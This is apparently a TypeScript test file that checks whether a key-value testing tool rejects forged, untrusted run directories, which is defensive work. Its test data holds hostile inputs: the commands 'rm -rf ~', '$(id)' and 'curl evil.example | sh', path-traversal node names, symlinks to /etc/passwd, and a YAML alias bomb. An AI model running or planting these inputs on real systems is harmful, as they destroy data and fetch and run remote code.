/** Untrusted run directories: every command only reads them, or rejects them with a reason. */

import {
  cpSync,
  existsSync,
  mkdirSync,
  readFileSync,
  rmSync,
  symlinkSync,
  truncateSync,
  writeFileSync,
} from "node:fs";
import { join } from "node:path";
import { beforeAll, describe, expect, test } from "vitest";
import { readConfig } from "../../src/result/directory/run-directory.js";
import { longTest } from "../support/long-tests.js";
import { hideFolders, lastLine } from "../support/wording.js";
import { freshDir, kvtestHere } from "./kvtest.js";

const home = freshDir();
/** The unmodified directory of a run with a violation. */
let original = "";

beforeAll(async () => {
  const weak = [
    "--mode",
    "quorum",
    "--read-quorum",
    "1",
    "--write-quorum",
    "1",
    "--set",
    "read-repair=off",
  ];
  const flags = [
    "run",
    "--simulate",
    ...weak,
    "--nemesis",
    "partition",
    "--time-limit",
    "1",
    "--json",
  ];
  const ended = await kvtestHere([...flags, "--seed", "1", "--out", join(home, "a")]);
  expect(ended.exitCode, ended.stderr).toBe(1);
  original = (JSON.parse(ended.stdout) as { dir: string }).dir;
});

type Fields = { readonly [name: string]: unknown };

/** Copies the run and replaces fields in one of its files. */
function forgeRun(file: "config.json" | "faults.json", fields: Fields): string {
  const dir = join(freshDir(), "untrusted");
  cpSync(original, dir, { recursive: true });
  const before = JSON.parse(readFileSync(join(dir, file), "utf8")) as Fields;
  writeFileSync(join(dir, file), JSON.stringify({ ...before, ...fields }));
  return dir;
}

/** Every command that reads a run directory and needs no terminal. */
const COMMANDS = {
  like: (dir: string) => ["run", "--like", dir, "--out", join(home, "like"), "--quiet"],
  faults: (dir: string) => [
    "run",
    "--simulate",
    "--faults",
    dir,
    "--time-limit",
    "2",
    "--out",
    join(home, "f"),
    "--quiet",
  ],
  check: (dir: string) => ["check", dir],
  report: (dir: string) => ["report", dir],
} as const;
type Command = keyof typeof COMMANDS;

/** Expects that every command exits with 254, and returns the last error output. */
async function expectRejected(dir: string, commands: readonly Command[]): Promise<string> {
  let output = "";
  for (const command of commands) {
    const { exitCode, stderr } = await kvtestHere(COMMANDS[command](dir));
    expect(exitCode, `${command}: ${stderr}`).toBe(254);
    output = stderr;
  }
  return output;
}

const READS_CONFIG: readonly Command[] = ["like", "check", "report"];

test("a node name that is a path is rejected, and the directory at that path is not deleted", async () => {
  const dir = forgeRun("config.json", { nodes: ["n1", "n2", "../../precious"] });
  const precious = join(dir, "../precious");
  mkdirSync(precious);
  writeFileSync(join(precious, "file"), "mine");
  const faults = [
    { id: "f1", atMs: 100, forMs: 500, fault: { f: "wipe", who: ["../../precious"] } },
  ];
  writeFileSync(join(dir, "faults.json"), JSON.stringify({ format: 1, faults }));
  expect(hideFolders(lastLine(await expectRejected(dir, READS_CONFIG)))).toMatchInlineSnapshot(
    `"<dir>/untrusted is not a run's folder: <dir>/untrusted/config.json: nodes.2: not a node name"`,
  );
  expect(readFileSync(join(precious, "file"), "utf8")).toBe("mine");
});

test("a schedule with nodes outside of the run is rejected", async () => {
  const actions = [{ as: "f1", inject: { f: "wipe", who: ["../n1"] } }];
  const dir = forgeRun("faults.json", {
    trials: [{ name: "forged", actions }],
  });
  expect(await expectRejected(dir, ["like", "faults", "check", "report"])).toContain(
    '"../n1" is not one of n1, ',
  );
});

test("the suite of a run is suggested, and its code runs only if the user names it with --db", async () => {
  const database = {
    name: "x",
    isBuiltIn: false,
    version: null,
    settings: {},
    description: [],
    logs: "none",
  };
  const dir = forgeRun("config.json", { database, simulated: undefined });
  const evil = join(dir, "evil.mjs");
  const ran = join(dir, "code-ran.txt");
  writeFileSync(
    evil,
    `import { writeFileSync } from "node:fs"; writeFileSync(${JSON.stringify(ran)}, ""); export default {};`,
  );
  const config = JSON.parse(readFileSync(join(dir, "config.json"), "utf8")) as Fields;
  const command = `npx kvtest ci ${evil} --only x`;
  writeFileSync(
    join(dir, "config.json"),
    JSON.stringify({ ...config, command, suite: { file: evil, test: "x" } }),
  );
  expect(hideFolders(lastLine(await expectRejected(dir, ["like"])))).toMatchInlineSnapshot(
    `"the test has code from a suite: allow it to run with --db <dir>/untrusted/evil.mjs"`,
  );
  expect(existsSync(ran)).toBe(false);
});

/** What all commands report for this directory. */
function configProblems(dir: string): string {
  const read = readConfig(dir);
  return read.ok ? "" : read.problems.join("\n");
}

test("a config.json whose command is not a kvtest command line is rejected", () => {
  for (const command of [
    "npx kvtest run; rm -rf ~",
    "npx kvtest run $(id)",
    "curl evil.example | sh",
    "npx kvtest run\nid",
  ]) {
    expect(hideFolders(configProblems(forgeRun("config.json", { command })))).toMatchInlineSnapshot(
      `"<dir>/untrusted/config.json: command: expected a command line of kvtest"`,
    );
  }
});

describe("unusual files", () => {
  test("links are rejected", async () => {
    for (const file of ["config.json", "faults.json", "history.jsonl"]) {
      const dir = forgeRun("config.json", {});
      rmSync(join(dir, file));
      symlinkSync("/etc/passwd", join(dir, file));
      expect(await expectRejected(dir, ["check"])).toContain(`${file}: is a link`);
    }
  });

  test("huge and deeply nested files are rejected", () => {
    const dir = forgeRun("config.json", {});
    truncateSync(join(dir, "config.json"), 2 ** 33);
    expect(hideFolders(configProblems(dir))).toMatchInlineSnapshot(
      `"<dir>/untrusted/config.json: 8589934592 bytes (expected at most 1048576)"`,
    );
    writeFileSync(join(dir, "config.json"), "[".repeat(500_000));
    expect(configProblems(dir)).not.toBe("");
    writeFileSync(join(dir, "config.json"), `${"[".repeat(400_000)}${"]".repeat(400_000)}`);
    expect(configProblems(dir)).not.toBe("");
  });

  test("a report replaces a link and does not write through it", async () => {
    const dir = forgeRun("config.json", {});
    const outside = join(dir, "../outside");
    writeFileSync(outside, "mine");
    rmSync(join(dir, "report.html"));
    symlinkSync(outside, join(dir, "report.html"));
    expect((await kvtestHere(["report", dir])).exitCode).toBe(0);
    expect(readFileSync(outside, "utf8")).toBe("mine");
    expect(readFileSync(join(dir, "report.html"), "utf8")).toContain("<!doctype html>");
  });
});

longTest("check and report warn if the history has changed since it was checked", async () => {
  const dir = forgeRun("config.json", {});
  for (const command of ["check", "report"] as const) {
    const { stderr } = await kvtestHere(COMMANDS[command](dir));
    expect(stderr, command).not.toContain("has changed");
  }
  const file = join(dir, "history.jsonl");
  writeFileSync(file, readFileSync(file, "utf8").replace('"value":1', '"value":2'));
  for (const command of ["check", "report"] as const) {
    const { stderr } = await kvtestHere(COMMANDS[command](dir));
    expect(hideFolders(stderr).replace(/\(.*SHA-256.*/, "(…)"), command).toMatchInlineSnapshot(
      `"kvtest: <dir>/untrusted/history.jsonl has changed since verdict.json was written (…)"`,
    );
  }
});

test("a suite with exponentially expanding aliases or deep nesting is rejected", async () => {
  const dir = freshDir();
  const levels = Array.from(
    { length: 9 },
    (_, i) => `a${i + 1}: &a${i + 1} [${Array(9).fill(`*a${i}`).join(", ")}]`,
  );
  const file = join(dir, "kvtest.config.yaml");
  for (const text of [
    `a0: &a0 [x]\n${levels.join("\n")}\n`,
    "[".repeat(50_000),
    "- ".repeat(50_000),
  ]) {
    writeFileSync(file, text);
    const suite = await kvtestHere(["ci", file]);
    expect([suite.exitCode, suite.stderr]).toEqual([
      254,
      expect.stringMatching(/alias|nested too deeply/),
    ]);
    const faults = await kvtestHere(["run", "--simulate", "--faults", file]);
    expect(faults.exitCode, faults.stderr).toBe(254);
  }
});
